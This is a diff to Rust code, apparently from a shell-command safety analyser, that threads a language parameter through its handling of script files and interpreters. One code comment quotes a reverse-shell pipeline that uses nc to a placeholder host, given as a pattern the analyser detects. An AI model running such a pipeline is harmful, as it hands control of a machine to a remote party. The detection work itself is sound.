@@ -5,7 +5,7 @@ use super::args::Args;
 use super::file_access::{self, display_text};
 use super::{Flow, Invocation, Word, command_line, first_text, is_in};
 use crate::Danger;
-use crate::{Effects, Footprint};
+use crate::{Effects, Footprint, disk_scripts};
 
 /// Analyses `sh -c TEXT`, `sh SCRIPT`, or a shell that reads commands from standard input.
 pub(super) fn analyse_sh(call: &Invocation<'_>, footprint: &mut Footprint) -> Flow {
@@ -18,7 +18,9 @@ pub(super) fn analyse_sh(call: &Invocation<'_>, footprint: &mut Footprint) -> Fl
         Some(text) if args.has("c") => {
             call.analyse_inline_code(&with_positional_parameters(&text.text, &rest[1..]), "sh", footprint)
         }
-        Some(script) if !args.has("s") && script.text != "/dev/stdin" => call.analyse_script_file(script, footprint),
+        Some(script) if !args.has("s") && script.text != "/dev/stdin" => {
+            call.analyse_script_file(script, "sh", footprint)
+        }
         _ => {
             // This is a typical reverse shell. In `cat PIPE | sh -i | nc HOST PORT`, the remote
             // host supplies the commands.
@@ -83,7 +85,7 @@ pub(super) fn analyse_eval(call: &Invocation<'_>, footprint: &mut Footprint) -> 
 
 pub(super) fn analyse_source(call: &Invocation<'_>, footprint: &mut Footprint) -> Flow {
     match call.arguments().first() {
-        Some(word) if word.text != "/dev/stdin" => call.analyse_script_file(word, footprint),
+        Some(word) if word.text != "/dev/stdin" => call.analyse_script_file(word, "sh", footprint),
         _ => call.analyse_stdin_as_code("sh", footprint),
     }
 }
@@ -117,7 +119,9 @@ pub(super) fn analyse_interpreter(
         let words: Vec<Word> = std::iter::once(Word::from(module)).chain(rest.iter().cloned()).collect();
         let file = Word::literal(format!("{}.py", module.replace('.', "/")));
         if footprint.file_state(&footprint.classify_path(&file).path).is_sensitive() {
-            call.analyse_executed_file(&file, footprint);
+            call.analyse_executed_file(&file, language, footprint);
+        } else {
+            disk_scripts::check_run(&file, language, footprint);
         }
         return call.analyse_child(&words, call.input, footprint);
     }
@@ -132,11 +136,11 @@ pub(super) fn analyse_interpreter(
         None if args.has("help version V v") => Flow::default(),
         None if args.has_options() && args.has_only(syntax_check_options) => Flow::default(),
         Some(script) if script.text.contains("node_modules/.bin/") => {
-            call.analyse_script_file(script, footprint);
+            call.analyse_script_file(script, language, footprint);
             call.analyse_child(rest, call.input, footprint)
         }
         Some(script) if script.text != "-" && script.text != "/dev/stdin" => {
-            call.analyse_script_file(script, footprint)
+            call.analyse_script_file(script, language, footprint)
         }
         _ => call.analyse_stdin_as_code(language, footprint),
     }
@@ -146,7 +150,9 @@ pub(super) fn analyse_deno(call: &Invocation<'_>, footprint: &mut Footprint) -> 
     let args = Args::new(call.words, "");
     match args.operands[..] {
         [verb, code, ..] if verb.text == "eval" => call.analyse_inline_code(&code.text, "javascript", footprint),
-        [verb, script, ..] if verb.text == "run" && script.text != "-" => call.analyse_script_file(script, footprint),
+        [verb, script, ..] if verb.text == "run" && script.text != "-" => {
+            call.analyse_script_file(script, "javascript", footprint)
+        }
         [] => call.analyse_stdin_as_code("javascript", footprint),
         _ => Flow::default(),
     }
@@ -171,8 +177,8 @@ pub(super) fn analyse_awk(call: &Invocation<'_>, footprint: &mut Footprint) -> F
 impl Invocation<'_> {
     /// Analyses an interpreter that runs a script file. Also checks the arguments for framework
     /// tasks that reset a database.
-    fn analyse_script_file(&self, file: &Word, footprint: &mut Footprint) -> Flow {
-        self.analyse_executed_file(file, footprint);
+    fn analyse_script_file(&self, file: &Word, language: &str, footprint: &mut Footprint) -> Flow {
+        self.analyse_executed_file(file, language, footprint);
         // Files with a data extension such as `.txt` are not analysed as code when they are
         // written. Running such a file could execute unchecked code, so report the analysis as
         // incomplete.
